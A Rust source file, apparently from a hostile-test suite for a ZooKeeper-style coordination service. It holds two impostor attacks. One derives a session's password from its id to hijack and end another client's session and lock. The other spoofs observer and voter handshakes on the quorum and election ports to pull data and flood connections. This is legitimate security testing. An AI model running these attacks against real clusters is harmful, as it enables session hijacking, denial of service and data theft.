//! Attackers that claim to be somebody else: another client, or a server. Each function returns a
//! summary of its outcome.

use std::io::{Read, Write};
use std::net::{SocketAddr, TcpStream};
use std::time::{Duration, Instant};

use anyhow::Result;
use bytes::{Bytes, BytesMut};
use node_core::member::session::apaches_password;
use node_core::proto::data::{Acl, Stat};
use node_core::proto::election::Introduction;
use node_core::proto::quorum::{LearnerInfo, PROTOCOL_VERSION, Packet};
use node_core::zxid::{Epoch, ServerId, SessionId, Zxid};

use super::hostile::{SESSION_TIMEOUT, client};
use crate::client::{Client, Request, Session, flags};

/// How long an impostor listens for answers.
const LISTENS: Duration = Duration::from_millis(500);

/// Reads who owns a lock, computes the password of that session from its id, and ends the session.
pub(super) fn steal_session(addresses: &[SocketAddr]) -> Result<String> {
    const LOCK: &str = "/hostile/lock";
    let (mut owner, mut thief) = (client(addresses)?, client(addresses)?);
    owner.call(&Request::create(
        LOCK,
        b"",
        &[Acl::open()],
        flags::EPHEMERAL,
    ))?;
    let id = thief
        .call(&Request::exists(LOCK))?
        .read::<Stat>()?
        .ephemeral_owner;
    let guessed = Session {
        id,
        password: Bytes::copy_from_slice(&apaches_password(SessionId(id))),
        last_zxid: 0,
    };
    for address in addresses {
        if let Ok(stolen) = Client::open(*address, SESSION_TIMEOUT, Some(&guessed)) {
            stolen.close()?;
            return Ok("the session was taken over and ended".to_owned());
        }
    }
    owner.call(&Request::exists(LOCK))?.read::<Stat>()?;
    Ok("refused; the owner has kept its connection and its lock".to_owned())
}

/// Calls the server ports from the clients' address. Asks for all data as an unknown observer, then
/// claims to be each voter with a later epoch, and then a thousand other servers.
pub(super) fn pose_as_servers(addresses: &[SocketAddr]) -> Result<String> {
    let info = |id| LearnerInfo {
        id: ServerId(id),
        protocol: PROTOCOL_VERSION,
        config_version: Zxid::ZERO,
        wants_master: false,
        identity: None,
    };
    let observer = Packet::ObserverInfo {
        accepted_epoch: Epoch(0),
        info: info(99),
    };
    let voters = (1..=addresses.len() as i64).map(|id| Packet::FollowerInfo {
        accepted_epoch: Epoch(1_000),
        info: info(id),
    });
    let all_data = Packet::AckEpoch {
        last_zxid: Zxid::ZERO,
        current_epoch: None,
        last_txn: None,
    };
    let mut received = 0;
    for greeting in [observer].into_iter().chain(voters) {
        let mut out = BytesMut::new();
        greeting.encode(&mut out);
        all_data.encode(&mut out);
        let calls = addresses.iter().filter_map(|to| call(*to, 2888, &out));
        received += calls.map(listen).sum::<usize>();
    }
    let mut open = Vec::new();
    for id in 1..=1_000 {
        let greeting = Introduction {
            id: Some(ServerId(id)),
            addresses: vec![("127.0.0.1".to_owned(), 1)],
        };
        open.extend(
            addresses
                .iter()
                .filter_map(|to| call(*to, 3888, &greeting.encode())),
        );
    }
    std::thread::sleep(LISTENS);
    open.retain(super::hostile::is_open);
    Ok(format!(
        "got {received} bytes from the quorum ports and {} connections to the election ports",
        open.len()
    ))
}

/// Sends bytes to a port of a server. `None` if it does not take them: of Apache's servers, only
/// the leader has a quorum port.
fn call(server: SocketAddr, port: u16, bytes: &[u8]) -> Option<TcpStream> {
    let mut stream =
        TcpStream::connect_timeout(&SocketAddr::new(server.ip(), port), LISTENS).ok()?;
    stream.set_read_timeout(Some(LISTENS)).ok()?;
    stream.write_all(bytes).ok()?;
    Some(stream)
}

/// Counts the bytes that arrive.
fn listen(mut stream: TcpStream) -> usize {
    let (begun, mut buffer, mut bytes) = (Instant::now(), vec![0; 64 * 1024], 0);
    while begun.elapsed() < LISTENS
        && let Ok(read @ 1..) = stream.read(&mut buffer)
    {
        bytes += read;
    }
    bytes
}
